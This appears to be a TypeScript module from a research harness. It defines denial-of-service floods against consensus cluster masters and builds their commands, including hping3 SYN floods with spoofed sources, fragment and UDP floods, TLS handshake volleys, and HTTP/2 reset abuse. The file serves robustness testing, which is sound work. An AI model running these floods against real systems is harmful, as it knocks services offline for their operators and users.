/** What attackers send to one master, or in its name. */
import { spawnSync } from "node:child_process";
import { fileURLToPath } from "node:url";
import type { Door } from "../attacks/client-attacks.ts";
import { type ClusterMember, configFileOf, type TlsFiles } from "../clusters/cluster.ts";
import type { System } from "./subject.ts";

export interface Flood {
  readonly name: string;
  readonly what: string;
  /** A stranger, with hping3 or without; a client with a certificate; or whoever has the victim's host and keys. */
  readonly by: "stranger" | "hping3" | "client" | "master";
  readonly command: (victim: ClusterMember, tls: TlsFiles | undefined) => readonly string[];
}

const ATTACKER = fileURLToPath(new URL("./flood.ts", import.meta.url));
const FLOODER = fileURLToPath(new URL("../attacks/flooder.ts", import.meta.url));
/** The name of a flood at the port for the other masters begins so. */
const PEER = "peer-";

const urlOf = (name: string, victim: ClusterMember) =>
  name.startsWith(PEER) ? victim.peerUrl! : victim.clientUrl;

function byProcess(name: string, what: string, by: "stranger" | "client"): Flood {
  const kind = name.replace(PEER, "");
  const command: Flood["command"] = (victim, tls) => {
    const door: Door = { url: urlOf(name, victim), tls };
    return [process.execPath, ATTACKER, kind, JSON.stringify(door)];
  };
  return { name, what, by, command };
}

function byHping(name: string, what: string, parameters: readonly string[]): Flood {
  const command = (victim: ClusterMember) => {
    const { hostname, port } = new URL(urlOf(name, victim));
    return ["hping3", "--quiet", "--flood", ...parameters, "--destport", port, hostname];
  };
  return { name, what, by: "hping3", command };
}

function byMaster(mode: string, what: string): Flood {
  const command = (member: ClusterMember) => [process.execPath, FLOODER, configFileOf(member), mode];
  return { name: `taken-over-${mode}`, what, by: "master", command };
}

/** The flood that is tried at every rate: it alone fills any link. */
export const DATAGRAMS: Flood = byProcess("datagrams", "UDP datagrams of 65,495 bytes", "stranger");

const SYN = ["--syn", "--rand-source"];

/** All of them. */
export const FLOODS: readonly Flood[] = [
  DATAGRAMS,
  byHping("fragments", "the paper's: hping3, 65,495 bytes in fragments of 16", ["--frag", "--data", "65495"]),
  byHping("syn", "TCP SYN from ever other addresses, at the client port", SYN),
  byHping("peer-syn", "the same at the port for the other masters", SYN),
  byProcess("silent-connections", "2,000 connections that say nothing, at the client port", "stranger"),
  byProcess("peer-silent-connections", "the same at the port for the other masters", "stranger"),
  byProcess(
    "handshakes",
    "volleys of 400 TLS handshakes that cost the attacker nothing, at the client port",
    "stranger",
  ),
  byProcess("peer-handshakes", "the same at the port for the other masters", "stranger"),
  byProcess("resets", "HTTP/2: calls that are begun and reset at once", "client"),
  byProcess("settings", "HTTP/2: settings that change the windows of 1,000 streams", "client"),
  byProcess(
    "many-deletes",
    "transactions of 120,000 deletes, one at a time and 100 ms apart; they are refused",
    "client",
  ),
  byProcess(
    "many-puts",
    "transactions of as many puts as KmMR takes, in volleys of twelve, 100 ms apart; all masters execute them",
    "client",
  ),
  byProcess(
    "too-many-puts",
    "transactions of 15,625 puts in three levels, one at a time and 100 ms apart; etcd executes them, KmMR refuses them",
    "client",
  ),
  byMaster("heartbeats", "the victim is taken over, and sends all others the smallest valid messages"),
  byMaster("votes", "the victim is taken over, and sends all others votes that it has signed"),
];

/** Whether a system can be flooded so. A master that is taken over is a fault, and in scenario 2 one too many. */
export function appliesTo({ by }: Flood, system: System, scenario: number): boolean {
  if (by === "master") return system === "kmmr" && scenario === 1;
  return by !== "client" || system !== "bft-smart";
}

/** Whether this machine has hping3, which Debian has as a package. */
export function hasHping(): boolean {
  return spawnSync("hping3", ["--version"]).status === 0;
}
